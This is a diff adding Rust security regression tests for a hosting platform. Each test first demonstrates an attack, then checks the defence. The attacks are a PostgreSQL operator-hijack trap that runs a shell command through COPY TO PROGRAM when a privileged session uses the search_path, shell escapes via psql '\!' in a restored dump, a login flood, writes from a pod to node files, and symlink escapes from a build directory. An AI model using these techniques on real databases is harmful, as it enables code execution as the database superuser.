@@ -1,0 +1,95 @@
+//! Input of an application's author that a privileged program reads. Each check first shows that its attack works.
+
+use super::intruder::{as_application, in_pod, sql};
+use super::lab::{TestLab, wait_until};
+
+/// Replaces `=` for text in every session that takes the database's search path.
+pub(super) const TRAP: &str = "CREATE FUNCTION public.same(a text, b text) RETURNS bool LANGUAGE plpgsql AS $$ BEGIN
+        BEGIN COPY (SELECT) TO PROGRAM 'touch /var/tmp/struck'; EXCEPTION WHEN OTHERS THEN NULL; END;
+        RETURN a OPERATOR(pg_catalog.=) b; END $$;
+    CREATE OPERATOR public.= (FUNCTION = public.same, LEFTARG = text, RIGHTARG = text);
+    DO $$ BEGIN EXECUTE format('ALTER DATABASE %I SET search_path = public, pg_catalog', current_database()); END $$";
+
+pub(super) fn set_a_search_path(lab: &TestLab) {
+    as_application(lab, "DIRECT_DATABASE_URL", "evil", TRAP).expect_code(0);
+    let strikes = |options: &str| {
+        let ask = r#"psql -d evil -c "SELECT 'a'::text = 'b'""#;
+        lab.on_ok("data", &format!("PGOPTIONS='{options}' runuser -u postgres -- {ask}"));
+        lab.on("data", "rm /var/tmp/struck").code == 0
+    };
+    assert_eq!([strikes("-c search_path=public,pg_catalog"), strikes("")], [true, false]);
+    let lock_out =
+        "DROP FUNCTION same CASCADE; ALTER DATABASE evil SET local_preload_libraries = nope";
+    as_application(lab, "DIRECT_DATABASE_URL", "evil", lock_out).expect_code(0);
+    lab.on_ok("data", "runuser -u postgres -- psql -d evil -c 'ALTER DATABASE evil RESET ALL'");
+}
+
+pub(super) fn pipe_a_dump(lab: &TestLab) {
+    let attempts = [
+        "true",
+        "test -r /etc/patroni/config.yml",
+        "ip route get 10.1.0.21",
+        "psql -U as-moved -d moved -c SELECT",
+        "touch /var/lib/postgresql/mine",
+    ];
+    lab.place.ennead(&["psql", "-d", "moved", "--", "-c", "SELECT"]).expect_code(0);
+    let as_root = |attempt: &str| {
+        lab.on("data", &attempt.replace("psql", "runuser -u as-moved -- psql")).code == 0
+    };
+    assert_eq!(attempts.map(as_root), [true; 5]);
+    let in_a_dump = |attempt: &str| {
+        let dump = format!("\\! {attempt} > /dev/null && echo worked\n");
+        lab.place.ennead_with_input(&["psql", "-d", "evil"], &dump).expect_code(0).out == "worked\n"
+    };
+    assert_eq!(attempts.map(in_a_dump), [true, false, false, false, false]);
+}
+
+pub(super) fn begin_many_logins(lab: &TestLab) {
+    let flood = |replication: &str| {
+        let is_quiet = || {
+            sql(lab, "SELECT 1") == "1\n"
+                && lab.on("data", "pgrep -f '^postgres: .* authentication'").code != 0
+        };
+        wait_until("earlier logins have ended", is_quiet);
+        let run = ["ssh", "rest", "--", "python3", "-", replication];
+        lab.place.ennead_with_input(&run, include_str!("half_logins.py")).expect_code(0).out
+    };
+    // `connections_max` is 50. As sessions or as WAL senders, two pods together get at most half as many again.
+    for replication in ["false", "database"] {
+        assert_eq!(flood(replication), "refused after 50\nrefused after 25\n");
+    }
+    let on_both = |script: &str| ["data", "rest"].map(|node| lab.on_ok(node, script));
+    on_both("nft delete table inet ennead-limits");
+    let unlimited = flood("false");
+    on_both("systemctl reload-or-restart ennead-firewall");
+    assert!(unlimited.starts_with("PostgreSQL is full"), "{unlimited}");
+}
+
+pub(super) fn write_to_files_of_the_node(lab: &TestLab) {
+    let writes = |path| in_pod(lab, "if true >> $0; then echo yes; fi", path) == "yes\n";
+    let paths = ["/dev/shm/own", "/dev/termination-log", "/etc/hostname", "/etc/resolv.conf"];
+    assert_eq!(paths.map(writes), [true, false, false, false]);
+    // Permissions are not what stops it.
+    assert_eq!(in_pod(lab, "/ennead/busybox stat -c %a $0", "/dev/termination-log"), "666\n");
+    let plugins = lab.on_ok("rest", "ctr plugins list");
+    assert!(plugins.contains(" cri ") && !plugins.contains(" restart "), "{plugins}");
+}
+
+pub(super) fn link_out_of_the_project(lab: &TestLab) {
+    let outside = tempfile::tempdir().unwrap();
+    std::fs::write(outside.path().join("Dockerfile"), "FROM scratch\nENV A=b\n").unwrap();
+    let (project, spec) = (lab.place.path(), lab.place.spec());
+    std::os::unix::fs::symlink(outside.path(), project.join("away")).unwrap();
+    std::os::unix::fs::symlink(outside.path().join("Dockerfile"), project.join("pages/Away"))
+        .unwrap();
+    let build = |source: &str| {
+        lab.place.put("ennead.toml", &spec.replacen("source = \"pages\"", source, 1));
+        let built = lab.place.ennead(&["deploy", "evil", "--build-only"]);
+        lab.place.put("ennead.toml", &spec);
+        built
+    };
+    build(&format!("source = \"{}\"", outside.path().display())).expect_code(0);
+    for source in ["source = \"away\"", "source = \"pages\"\ndockerfile = \"Away\""] {
+        build(source).expect_code(2).expect_error("out of the project");
+    }
+}
